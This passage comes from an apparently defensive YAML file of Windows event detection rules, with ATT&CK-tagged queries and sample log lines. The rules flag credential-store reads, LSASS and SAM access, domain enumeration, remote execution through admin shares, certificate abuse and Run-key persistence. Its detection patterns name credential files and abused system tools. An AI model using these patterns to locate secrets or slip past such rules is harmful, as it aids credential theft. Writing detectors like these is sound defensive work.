        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5137,"Channel":"Security","SubjectUserName":"alice","ObjectClass":"dnsNode","ObjectDN":"DC=pc-9,DC=corp.example"}'
        alarms: []

  - id: dpapi-backup-key-read
    version: 1
    title: Domain's DPAPI backup key or another LSA secret read
    description: >-
      The backup key decrypts the saved passwords and keys of every user in the domain, and cannot be rotated easily. Investigate the
      account and its source at once.
    severity: high
    attack: [T1003.004, T1555]
    where: >-
      event.dataset == windows.security and event.code == 4662 and labels.object_type like SecretObject and labels.access_mask == 0x2 and
      not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4662,"Channel":"Security","SubjectUserName":"alice","ObjectType":"SecretObject","ObjectName":"Policy\\Secrets\\G$BCKUPKEY_PREFERRED","AccessMask":"0x2"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4662,"Channel":"Security","SubjectUserName":"DC-1$","ObjectType":"SecretObject","AccessMask":"0x2"}'
        alarms: []

  - id: saved-credentials-read
    version: 1
    title: Saved passwords exported or read by another program
    description: >-
      The Credential Manager was backed up, or a program read the password store of a browser, of DPAPI or of Group Policy. Examine the
      process, and change the saved passwords.
    severity: medium
    attack: [T1555.004, T1555.003, T1552]
    where: >-
      event.dataset == windows.security and event.code == 5376
      or (event.dataset == windows.security and event.code == 4663 and file.path like ("*\\Login Data", "*\\logins.json", "*\\key4.db",
      "*\\key3.db", "*\\Network\\Cookies", "*\\Microsoft\\Credentials\\\\*", "*\\Microsoft\\Protect\\\\*", "*.kdbx", "*\\unattend.xml")
      and (not process.executable like ("?:\\Windows\\System32\\\\*", "?:\\Windows\\SysWOW64\\\\*", "?:\\Windows\\WinSxS\\\\*",
      "?:\\Program Files*", "?:\\ProgramData\\Microsoft\\\\*", "*\\Application\\\\*", "*\\explorer.exe", System) or process.executable
      like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe",
      "*\\regsvr32.exe", "*\\findstr.exe", "*\\esentutl.exe")))
      or (event.dataset == windows.security and event.code == 5145 and labels.share like "*\\\\?$" and labels.share_file like
      ("*\\Login Data", "*\\logins.json", "*\\Microsoft\\Credentials\\\\*", "*\\Microsoft\\Protect\\\\*"))
      or (event.dataset == windows.security and event.code == 5145 and labels.share like "*\\SYSVOL" and labels.share_file like
      "*\\Machine\\Preferences\\Groups\\Groups.xml" and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19,
      S-1-5-20))
      or (event.dataset == windows.sysmon and event.code == 7 and file.path like "*\\vaultcli.dll" and process.executable like
      ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe",
      "*\\regsvr32.exe", "*\\Users\\Public\\\\*", "*\\Desktop\\\\*", "*\\Downloads\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4663,"Channel":"Security","SubjectUserName":"alice","ObjectName":"C:\\Users\\alice\\Chrome\\Login Data","ProcessName":"C:\\Users\\Public\\a.exe"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4663,"Channel":"Security","SubjectUserName":"alice","ObjectName":"C:\\Users\\alice\\Chrome\\Login Data","ProcessName":"C:\\Program Files\\Chrome\\chrome.exe"}'
        alarms: []

  - id: lsass-handle-opened
    version: 1
    title: Handle to the memory of LSASS requested by an unexpected program
    description: >-
      LSASS holds the credentials of everyone who is logged on. Examine the program, and reset those credentials unless it is a security
      product, which you can exclude.
    severity: high
    attack: [T1003.001]
    where: >-
      event.dataset == windows.security and event.code in (4656, 4663) and file.path like "*\\lsass.exe" and labels.object_type like
      Process and labels.access_mask like ("*1?", "*3?", "*5?", "*7?", "*f?") and (not process.executable like
      ("?:\\Windows\\System32\\\\*", "?:\\Windows\\SysWOW64\\\\*", "?:\\Windows\\WinSxS\\\\*", "?:\\Program Files*",
      "?:\\ProgramData\\Microsoft\\\\*", "?:\\Windows\\Sysmon*") or process.executable like ("*\\cmd.exe", "*\\powershell.exe",
      "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe") or (process.executable like
      "*\\taskmgr.exe" and labels.access_mask like "0x1fffff"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4656,"Channel":"Security","ObjectType":"Process","ObjectName":"\\Device\\HarddiskVolume2\\Windows\\System32\\lsass.exe","AccessMask":"0x1010","ProcessName":"C:\\a.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4656,"Channel":"Security","ObjectType":"Process","ObjectName":"\\Device\\HarddiskVolume2\\Windows\\System32\\lsass.exe","AccessMask":"0x1000","ProcessName":"C:\\a.exe"}'
        alarms: []

  - id: password-database-opened
    version: 1
    title: SAM, LSA secrets or the directory database opened or fetched
    description: >-
      These hold password hashes, and only Windows and backup software read them. Examine the program or the source address, and reset the
      passwords.
    severity: high
    attack: [T1003.002, T1003.003, T1003.004]
    where: >-
      (event.dataset == windows.security and event.code in (4656, 4663) and file.path like ("\\REGISTRY\\MACHINE\\SAM",
      "\\REGISTRY\\MACHINE\\SAM\\SAM\\Domains\\Account*", "\\REGISTRY\\MACHINE\\SECURITY",
      "\\REGISTRY\\MACHINE\\SECURITY\\Policy\\Secrets*", "*\\Control\\Lsa\\JD", "*\\Control\\Lsa\\Skew1", "*\\config\\SAM",
      "*\\config\\SECURITY", "*\\ntds.dit") and (not process.executable like ("?:\\Windows\\System32\\\\*", "?:\\Windows\\SysWOW64\\\\*",
      "?:\\Windows\\WinSxS\\\\*", "?:\\Program Files*", "?:\\ProgramData\\Microsoft\\\\*") or process.executable like ("*\\cmd.exe",
      "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe",
      "*\\reg.exe", "*\\esentutl.exe", "*\\ntdsutil.exe")))
      or (event.dataset == windows.security and event.code == 5145 and (labels.share_file like ("*ntds.dit", "*lsass*.dmp",
      "*\\config\\SAM", "*sam.hiv*", "*sam.sav*") or (labels.share like "*\\ADMIN$" and labels.share_file like
      ("System32\\\\????????.tmp", "Temp\\\\????????.tmp", "*.dmp"))))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4656,"Channel":"Security","ObjectName":"\\REGISTRY\\MACHINE\\SAM","ProcessName":"C:\\Windows\\System32\\reg.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","ShareName":"\\\\*\\ADMIN$","RelativeTargetName":"SYSTEM32\\aBcDeFgH.tmp"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4656,"Channel":"Security","ObjectName":"\\REGISTRY\\MACHINE\\SAM","ProcessName":"C:\\Windows\\System32\\lsass.exe"}'
        alarms: []

  - id: privileged-groups-listed
    version: 1
    title: Domain administrators looked up through SAM
    description: >-
      Intruders list the administrators early, with net group or a scanner. Ask the user, and check the computer from which the account
      logged on.
    severity: low
    attack: [T1069.002, T1087.002]
    where: >-
      event.dataset == windows.security and event.code == 4661 and labels.object_type like ("SAM_GROUP", "SAM_USER", "SAM_ALIAS") and
      file.path like ("*-500", "*-502", "*-512", "*-518", "*-519", "*-544", "*admin*") and not user.name like "*$" and not
      labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20)
    key: [host.name, user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4661,"Channel":"Security","SubjectUserName":"alice","ObjectType":"SAM_GROUP","ObjectName":"S-1-5-21-1-512"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4661,"Channel":"Security","SubjectUserName":"alice","ObjectType":"SAM_GROUP","ObjectName":"S-1-5-21-1-513"}'
        alarms: []

  - id: password-policy-read
    version: 1
    title: Password policy of the domain read through SAM
    description: >-
      Intruders read the lockout threshold before they guess passwords. Ask the user, and watch for failed logons from the same source.
    severity: low
    attack: [T1201]
    where: >-
      event.dataset == windows.security and event.code == 4661 and labels.object_type like "SAM_DOMAIN" and labels.access_list like
      "*%%5392*" and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20)
    key: [host.name, user.name?]
    close_seconds: 604800
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4661,"Channel":"Security","SubjectUserName":"alice","ObjectType":"SAM_DOMAIN","AccessList":"%%5392"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4661,"Channel":"Security","SubjectUserName":"PC-9$","ObjectType":"SAM_DOMAIN","AccessList":"%%5392"}'
        alarms: []

  - id: local-groups-listed
    version: 1
    title: Local groups listed by a script or from another computer
    description: >-
      Intruders look for hosts on which an account is an administrator. Check the calling process, or the network logon with the same
      logon ID.
    severity: low
    attack: [T1069.001, T1087.001]
    where: >-
      event.dataset == windows.security and event.code in (4798, 4799) and not user.name like "*$" and not labels.subject_sid in
      (S-1-5-18, S-1-5-19, S-1-5-20) and (process.executable like ("*\\net1.exe", "*\\net.exe", "*\\powershell.exe", "*\\pwsh.exe",
      "*\\wmic.exe", "*\\cmd.exe", "*\\Users\\Public\\\\*", "*\\Desktop\\\\*", "*\\Downloads\\\\*") or labels.CallerProcessId == 0x0)
    key: [host.name, user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4799,"Channel":"Security","SubjectUserName":"alice","TargetUserName":"Administrators","CallerProcessName":"C:\\Windows\\System32\\net1.exe"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4799,"Channel":"Security","SubjectUserName":"PC-7$","TargetUserName":"Administrators","CallerProcessName":"C:\\Windows\\System32\\svchost.exe"}'
        alarms: []

  - id: directory-read-in-bulk
    version: 1
    title: Many directory objects read by one user
    description: >-
      Tools that map attack paths read every account and group. Check the user's computer, and exclude your synchronization and inventory
      accounts.
    severity: medium
    attack: [T1087.002, T1069.002]
    where: >-
      event.dataset == windows.security and event.code in (4661, 4662) and not user.name like "*$" and not labels.subject_sid in
      (S-1-5-18, S-1-5-19, S-1-5-20) and not user.name like "MSOL_*" and not labels.access_mask in (0x20, 0x1, 0x2)
    key: [host.name, user.name?]
    distinct: file.path
    threshold: 50
    window_seconds: 120
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 50
            line: '{"Hostname":"pc-7.example","EventID":4662,"Channel":"Security","EventTime":"2026-12-01 10:00:00","SubjectUserName":"alice","ObjectName":"CN=user{n}","AccessMask":"0x10"}'
        alarms: ['pc-7.example alice']
      - lines:
          - repeat: 50
            line: '{"Hostname":"pc-7.example","EventID":4662,"Channel":"Security","EventTime":"2026-12-01 10:00:00","SubjectUserName":"alice","ObjectName":"CN=alice","AccessMask":"0x10"}'
        alarms: []

  - id: host-enumerated-over-smb
    version: 1
    title: Accounts, shares and sessions of a host queried over SMB
    description: One client used several of the interfaces that list these, as scanners do. Ask the user, and examine the source address.
    severity: low
    attack: [T1087, T1135, T1049]
    where: >-
      event.dataset == windows.security and event.code == 5145 and labels.share like "*\\IPC$" and labels.share_file like (samr, lsarpc,
      srvsvc, wkssvc, winreg) and not user.name like "*$"
    key: [host.name, user.name?]
    distinct: labels.share_file
    threshold: 3
    close_seconds: 86400
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","ShareName":"\\\\*\\IPC$","RelativeTargetName":"samr"}'
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","ShareName":"\\\\*\\IPC$","RelativeTargetName":"srvsvc"}'
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","ShareName":"\\\\*\\IPC$","RelativeTargetName":"wkssvc"}'
        alarms: [pc-7.example]
      - lines:
          - repeat: 3
            line: '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","EventTime":"2026-12-01 10:00:00","ShareName":"\\\\*\\IPC$","RelativeTargetName":"srvsvc"}'
        alarms: []

  - id: shares-scanned
    version: 1
    title: Many shares of a host opened by one user
    description: Intruders try every share to find those that they can read or write. Check which files the account opened next.
    severity: low
    attack: [T1135]
    where: event.dataset == windows.security and event.code in (5140, 5145) and not user.name like "*$"
    key: [host.name, user.name?]
    distinct: labels.share
    threshold: 6
    window_seconds: 30
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 6
            line: '{"Hostname":"pc-7.example","EventID":5140,"Channel":"Security","EventTime":"2026-12-01 10:00:00","SubjectUserName":"alice","ShareName":"\\\\*\\share{n}"}'
        alarms: ['pc-7.example alice']
      - lines:
          - repeat: 6
            line: '{"Hostname":"pc-7.example","EventID":5140,"Channel":"Security","EventTime":"2026-12-01 10:00:00","SubjectUserName":"alice","ShareName":"\\\\*\\share"}'
        alarms: []

  - id: admin-share-opened
    version: 1
    title: Administrative share opened from another computer
    description: >-
      These shares give access to the whole disk, and most tools for remote execution use them. Confirm that the account and source belong
      to an administrator.
    severity: low
    attack: [T1021.002]
    where: >-
      event.dataset == windows.security and event.code in (5140, 5145) and labels.share like ("*\\ADMIN$", "*\\C$") and not user.name like
      "*$" and not source.ip in (127.0.0.0/8, ::1/128)
    key: [host.name, user.name?]
    close_seconds: 604800
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5140,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\C$","IpAddress":"10.0.0.7"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5140,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\Projects","IpAddress":"10.0.0.7"}'
        alarms: []

  - id: program-copied-to-admin-share
    version: 1
    title: Program written to an administrative share
    description: Copying a program usually precedes its remote execution. Examine the file, and exclude your deployment account.
    severity: medium
    attack: [T1570, T1021.002]
    where: >-
      event.dataset == windows.security and event.code == 5145 and labels.share like ("*\\ADMIN$", "*\\\\?$") and labels.share_file like
      ("*.exe", "*.dll", "*.scr", "*.sys", "*.bat", "*.cmd", "*.ps1", "*.vbs", "*.vbe", "*.js", "*.hta", "*\\Startup\\\\*") and
      labels.access_list like "*%%4417*" and not user.name like "*$"
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\ADMIN$","RelativeTargetName":"a.exe","AccessList":"%%4417"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\ADMIN$","RelativeTargetName":"a.exe","AccessList":"%%4416"}'
        alarms: []

  - id: command-output-fetched
    version: 1
    title: Output of a remote command read from an administrative share
    description: >-
      Remote shells over WMI, DCOM or services redirect each command to such a file. Isolate the source, and reset the account's password.
    severity: high
    attack: [T1047, T1569.002, T1021.002]
    where: >-
      event.dataset == windows.security and event.code == 5145 and labels.share like ("*\\ADMIN$", "*\\\\?$") and labels.share_file like
      ("__1*", "__output*", "\\__1*", "\\__output*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\C$","RelativeTargetName":"__output"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\C$","RelativeTargetName":"output.txt"}'
        alarms: []

  - id: services-or-tasks-controlled-remotely
    version: 1
    title: Services or scheduled tasks controlled from another computer
    description: Both can run a command as SYSTEM. Look for a new service or task in the same minute, and confirm the source.
    severity: low
    attack: [T1021.002, T1569.002, T1053.005]
    where: >-
      (event.dataset == windows.security and event.code == 5145 and labels.share like "*\\IPC$" and labels.share_file like (svcctl, atsvc)
      and not user.name like "*$")
      or (event.dataset == windows.security and event.code in (4697, 4698, 4702) and labels.ClientProcessId == 0 and
      labels.ParentProcessId == 0 and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20))
      or (event.dataset == windows.sysmon and event.code == 18 and process.executable like System and labels.pipe like ("\\svcctl",
      "\\atsvc"))
    key: [host.name, user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\IPC$","RelativeTargetName":"svcctl"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\IPC$","RelativeTargetName":"srvsvc"}'
        alarms: []

  - id: authentication-coerced
    version: 1
    title: Interface that forces a host to authenticate was called
    description: >-
      These interfaces make the host log on to an address of the caller's choice, where the logon can be relayed. Check for logons of this
      computer's account from other addresses.
    severity: medium
    attack: [T1187]
    where: >-
      event.dataset == windows.security and event.code == 5145 and labels.share like "*\\IPC$" and (labels.share_file like (efsrpc,
      FssagentRpc) or (labels.share_file like (lsarpc, lsass, spoolss, netdfs) and labels.subject_sid == S-1-5-7) or (labels.share_file
      like spoolss and host.name like "*dc*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\IPC$","RelativeTargetName":"efsrpc"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\IPC$","RelativeTargetName":"lsarpc"}'
        alarms: []

  - id: share-created
    version: 1
    title: Network share created, or opened to everyone
    description: Intruders share directories to distribute tools and collect data. Confirm the share and its permissions with the user.
    severity: low
    attack: [T1021.002, T1074]
    where: >-
      ((event.dataset == windows.security and event.code == 5142 or (event.dataset == windows.security and event.code == 5143 and
      labels.NewSD like "*FA;;;WD)*" and not labels.OldSD like "*FA;;;WD)*")) and not user.name like "*$" and not labels.subject_sid in
      (S-1-5-18, S-1-5-19, S-1-5-20))
      or (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\LanmanServer\\Shares\\\\*",
      "*\\LanmanServer\\Parameters\\NullSession*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5142,"Channel":"Security","SubjectUserName":"alice","ShareName":"\\\\*\\tmp"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5142,"Channel":"Security","SubjectUserName":"PC-7$","ShareName":"\\\\*\\C$"}'
        alarms: []

  - id: task-runs-shell
    version: 1
    title: Scheduled task that runs a shell or script host
    description: >-
      Tasks give intruders persistence and SYSTEM rights, but administrators schedule scripts too. Read the command, and confirm it with
      the account that registered the task.
    severity: low
    attack: [T1053.005]
    where: >-
      (event.dataset == windows.security and event.code in (4698, 4702) and labels.task_content like ("*Command>*cmd*</Command*",
      "*Command>*powershell*</Command*", "*Command>*pwsh*</Command*", "*Command>*script.exe*</Command*", "*Command>*rundll32*</Command*",
      "*Command>*regsvr32*</Command*", "*.bat</Command*", "*.vbs</Command*") and not (labels.task like "\\Microsoft\\\\*" and user.name
      like "*$"))
      or (event.dataset == windows.eventlog and labels.channel like "*TaskScheduler*" and event.code == 200 and labels.ActionName like
      ("*cmd.exe", "*powershell.exe", "*pwsh.exe", "*script.exe", "*mshta.exe", "*regsvr32.exe", "*\\Users\\Public\\\\*",
      "*\\Windows\\Temp\\\\*") and not labels.TaskName like "\\Microsoft\\\\*")
    key: [host.name, user.name?]
    close_seconds: 604800
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","SubjectUserName":"alice","TaskContent":"<Command>cmd.exe</Command>"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":200,"Channel":"Microsoft-Windows-TaskScheduler/Operational","EventTime":"2026-12-01 10:00:00","TaskName":"\\a","ActionName":"C:\\Users\\Public\\a.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","SubjectUserName":"alice","TaskContent":"<Command>C:\\Program Files\\App\\a.exe</Command>"}'
        alarms: []

  - id: short-lived-task
    version: 1
    title: Scheduled task created and deleted within minutes
    description: >-
      Tools for remote execution register a task, run it once and remove it. Read its command, and check the network logons of that
      minute.
    severity: medium
    attack: [T1053.005, T1070.009]
    where: >-
      (event.dataset == windows.security and event.code in (4698, 4699) and not user.name like "*$" and not labels.subject_sid in
      (S-1-5-18, S-1-5-19, S-1-5-20))
      or (event.dataset == windows.eventlog and labels.channel like "*TaskScheduler*" and event.code in (106, 141) and not labels.TaskName
      like "\\Microsoft\\\\*")
    key: [host.name, labels.TaskName]
    sequence:
      - where: event.code in (4698, 106)
      - where: event.code in (4699, 141)
    window_seconds: 300
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskName":"a"}'
          - '{"Hostname":"pc-7.example","EventID":4699,"Channel":"Security","TaskName":"a"}'
        alarms: ['pc-7.example a']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4699,"Channel":"Security","TaskName":"a"}'
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskName":"a"}'
        alarms: []

  - id: protective-task-disabled
    version: 1
    title: Scheduled task for antivirus, backup or updates disabled
    description: >-
      Ransomware removes these tasks so that it is not found and files cannot be restored. Enable the task again, and ask the user.
    severity: medium
    attack: [T1685, T1490]
    where: >-
      event.dataset == windows.security and event.code in (4699, 4701) and labels.task like ("*\\Windows Defender\\\\*",
      "*\\SystemRestore\\\\*", "*\\WindowsBackup\\\\*", "*\\BitLocker\\\\*", "*\\ExploitGuard\\\\*", "*\\WindowsUpdate\\\\*") and not
      user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4701,"Channel":"Security","SubjectUserName":"alice","TaskName":"\\Microsoft\\Windows\\SystemRestore\\SR"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4701,"Channel":"Security","SubjectUserName":"alice","TaskName":"\\App\\Update"}'
        alarms: []

  - id: certificate-for-other-identity
    version: 1
    title: Certificate requested or used for another identity
    description: >-
      A certificate that names another account is a lasting credential for it. Compare the requester with the names in the request, and
      revoke the certificate.
    severity: high
    attack: [T1649]
    where: >-
      (event.dataset == windows.security and event.code in (4886, 4887) and labels.attributes like "*SAN:*upn=*")
      or (event.dataset == windows.system and event.code in (39, 40, 41) and labels.source like ("*Key-Distribution-Center", KDC))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4887,"Channel":"Security","Requester":"EXAMPLE\\alice","Attributes":"CertificateTemplate:User SAN:upn=admin@corp.example"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4887,"Channel":"Security","Requester":"EXAMPLE\\alice","Attributes":"CertificateTemplate:User"}'
        alarms: []

  - id: certificate-authority-changed
    version: 1
    title: Certificate authority or template changed, or its key backed up
    description: >-
      Weak templates and permissions let users obtain certificates for administrators, and the authority's key lets them forge any.
      Confirm the change with the administrators of the PKI.
    severity: medium
    attack: [T1649, T1484]
    where: >-
      event.dataset == windows.security and event.code in (4876, 4882, 4885, 4890, 4896, 4899, 4900)
      or (event.dataset == windows.security and event.code == 4891 and labels.Entry like EditFlags)
      or (event.dataset == windows.security and event.code in (5136, 5137) and labels.object_class like (pKICertificateTemplate,
      certificationAuthority) and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4882,"Channel":"Security","SubjectUserName":"alice"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4880,"Channel":"Security"}'
        alarms: []

  - id: standalone-administrator-added
    version: 1
    title: Administrator added to a computer outside any domain
    description: >-
      Windows setup and the owners of such computers do this, but so do intruders. Confirm the change; labels.member_sid identifies the
      account.
    severity: medium
    attack: [T1098.007]
    where: >-
      event.dataset == windows.security and event.action == group_member_added and labels.target_domain == Builtin and not host.name like
      "*.*" and (labels.target_sid like ("S-1-5-32-544", "S-1-5-32-551") or group.name like (Administrators, "Backup Operators"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"PC-7","EventID":4732,"Channel":"Security","TargetUserName":"Administrators","TargetDomainName":"Builtin"}'
        alarms: ['PC-7']
      - lines:
          - '{"Hostname":"PC-7","EventID":4732,"Channel":"Security","TargetUserName":"Users","TargetDomainName":"Builtin"}'
        alarms: []

  - id: object-permissions-changed
    version: 1
    title: Permissions of a service, registry key or system file changed by a tool
    description: >-
      Intruders take over protected files and services, or hide them from administrators. Compare the old and new permissions, and ask the
      user.
    severity: low
    attack: [T1222.001]
    where: >-
      (event.dataset == windows.security and event.code == 4670 and labels.object_type like (File, Key) and process.executable like
      ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe",
      "*\\regsvr32.exe", "*\\icacls.exe", "*\\cacls.exe", "*\\takeown.exe", "*\\regini.exe", "*\\subinacl.exe") and not user.name like
      "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20))
      or (event.dataset == windows.security and event.code == 4674 and labels.object_type like "SERVICE OBJECT" and labels.access_mask
      like "*%%1539*" and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4670,"Channel":"Security","SubjectUserName":"alice","ObjectType":"File","ProcessName":"C:\\Windows\\System32\\icacls.exe"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4670,"Channel":"Security","SubjectUserName":"PC-7$","ObjectType":"Token","ProcessName":"C:\\Windows\\System32\\services.exe"}'
        alarms: []

  - id: administrator-rights-probed
    version: 1
    title: Full access to the service manager denied
    description: >-
      Scanners request this access on many hosts to find those where an account is an administrator. Check the source of the account's
      network logon.
    severity: low
    attack: [T1069.001, T1007]
    where: >-
      event.dataset == windows.security and event.code == 4656 and labels.object_type like "SC_MANAGER OBJECT" and labels.access_mask like
      "0xf003f" and event.outcome == failure and not user.name like "*$" and not labels.subject_sid in (S-1-5-18, S-1-5-19, S-1-5-20)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4656,"Channel":"Security","SubjectUserName":"alice","ObjectType":"SC_MANAGER OBJECT","AccessMask":"0xf003f","Keywords":"0x8010000000000000"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4656,"Channel":"Security","SubjectUserName":"alice","ObjectType":"SC_MANAGER OBJECT","AccessMask":"0x1"}'
        alarms: []

  - id: driver-signing-disabled
    version: 1
    title: Windows started without enforcing driver signatures
    description: >-
      Test signing, kernel debugging or disabled integrity checks let unsigned code into the kernel. Restore the boot options with
      bcdedit, and list the loaded drivers.
    severity: medium
    attack: [T1553.006]
    where: >-
      event.dataset == windows.security and event.code == 4826 and (labels.TestSigning == "%%1842" or labels.KernelDebug == "%%1842" or
      labels.DisableIntegrityChecks == "%%1842")
    key: [host.name]
    close_seconds: 2592000
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4826,"Channel":"Security","TestSigning":"%%1842"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4826,"Channel":"Security","TestSigning":"%%1843"}'
        alarms: []

  # windows-sysmon.yaml
  - id: run-key-suspicious
    version: 1
    title: Script or program in a user-writable directory set to start at logon
    description: >-
      A Run key starts this command at every logon, which is the most common way for malware to persist. Examine the command and the
      process that set it, and remove the value if nobody expects it.
    severity: medium
    attack: [T1547.001]
    where: >-
      (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\CurrentVersion\\Run*\\\\*",
      "*\\Policies\\Explorer\\Run\\\\*") and labels.registry_value like ("*powershell*", "*pwsh*", "*cmd.exe*", "*cmd /*", "*%comspec%*",
      "*wscript*", "*cscript*", "*mshta*", "*regsvr32*", "*certutil*", "*bitsadmin*", "*.vbs*", "*.ps1*", "*.bat*", "*.hta*",
      "*rundll32*\\Users\\\\*", "*javascript:*", "*\\Temp\\\\*", "*\\Users\\Public\\\\*", "*\\Downloads\\\\*", "*\\Desktop\\\\*",
      "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*"))
      or (event.dataset == windows.security and event.code == 4657 and file.path like ("*\\CurrentVersion\\Run*",
      "*\\Policies\\Explorer\\Run") and labels.new_value like ("*powershell*", "*pwsh*", "*cmd.exe*", "*cmd /*", "*%comspec%*",
      "*wscript*", "*cscript*", "*mshta*", "*regsvr32*", "*certutil*", "*bitsadmin*", "*.vbs*", "*.ps1*", "*.bat*", "*.hta*",
